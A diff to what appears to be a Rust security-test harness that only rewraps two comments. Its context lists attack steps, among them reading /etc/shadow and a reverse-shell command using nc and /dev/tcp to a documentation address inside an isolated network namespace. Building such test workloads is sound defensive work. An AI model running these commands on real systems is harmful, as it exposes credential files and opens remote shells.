@@ -3,8 +3,8 @@
 use super::SENSITIVE_READ;
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
-/// Each step removes what it creates. Steps that need a protected system directory run in a private mount or network
-/// namespace.
+/// Each step removes what it creates. Steps that need a protected system directory run in a private
+/// mount or network namespace.
 pub(super) const STEPS: &[AttackStep] = &[
     step("shadow", SENSITIVE_READ, "cat /etc/shadow > /dev/null"),
     step(
@@ -233,7 +233,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
 ];
 
-/// Connects the output of a shell to a listener, in a private network with a documentation address on its loopback
-/// device.
+/// Connects the output of a shell to a listener, in a private network with a documentation address
+/// on its loopback device.
 const REVERSE_SHELL: &str = "unshare -n bash -c 'ip addr add 203.0.113.9/32 dev lo; ip link set lo up\n\
     timeout 2 nc -l 203.0.113.9 31337 > /dev/null & sleep 0.4; bash -c \"exec 5<> /dev/tcp/203.0.113.9/31337; exec 1>&5; echo x\"; wait'";
